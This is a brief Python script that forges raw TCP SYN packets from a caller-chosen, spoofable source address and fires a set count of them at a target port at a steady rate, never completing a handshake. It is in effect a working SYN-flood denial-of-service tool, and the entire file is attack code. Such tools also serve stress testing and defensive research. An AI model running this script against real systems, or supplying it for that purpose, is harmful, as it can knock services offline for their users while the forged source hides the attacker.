# SPDX-License-Identifier: Apache-2.0
"""SYNs of a sender that never completes a handshake, from a port each, at a steady rate.

Usage: forge.py SOURCE TARGET PORT COUNT RATE
"""
import socket, struct, sys, time

source, target = sys.argv[1:3]
port, count, rate = map(int, sys.argv[3:])
raw, ends = socket.socket(socket.AF_INET, socket.SOCK_RAW, socket.IPPROTO_TCP), socket.inet_aton(source) + socket.inet_aton(target)
raw.bind((source, 0))
began = time.monotonic()
for number in range(count):
    time.sleep(max(0, began + number / rate - time.monotonic()))
    head = struct.pack("!HHIIBBHHH", 1024 + number % 64000, port, number, 0, 0x50, 2, 64240, 0, 0)
    total = sum(struct.unpack("!16H", ends + struct.pack("!HH", 6, 20) + head))
    total = (total & 0xffff) + (total >> 16)
    raw.sendto(head[:16] + struct.pack("!H", ~(total + (total >> 16)) & 0xffff) + head[18:], (target, 0))
print("sent", count)
